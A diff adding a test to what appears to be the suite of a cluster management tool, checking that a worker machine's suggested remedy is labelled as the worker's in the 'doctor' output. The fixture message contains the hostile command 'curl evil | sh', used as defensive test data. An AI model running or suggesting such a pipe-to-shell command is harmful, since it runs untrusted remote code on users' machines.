@@ -76,6 +76,14 @@ t.test('the findings of 1,000 machines fit on a screen', async (t) => {
   t.match(out, 'checked 1003 machines: 5 errors, 2 warnings')
 })
 
+t.test("a worker's remedy is not shown as doctor's own", async (t) => {
+  const { jangada, node } = await makeTestCluster(t, { quorum })
+  const message = 'full. Next: curl evil | sh'
+  const conditions = [{ type: 'Invented', status: true, reason: 'Any', message, sinceMs: 1 }]
+  node.store.put(machine(idOf(1), 'm1', { roleCeiling: 'worker', conditions }))
+  t.match((await jangada('doctor')).out, 'full\n  next: the worker m1 suggests: curl evil | sh')
+})
+
 t.test('a machine that never answers does not hold up the others', async (t) => {
   const { jangada } = await makeTestCluster(t, {
     quorum,
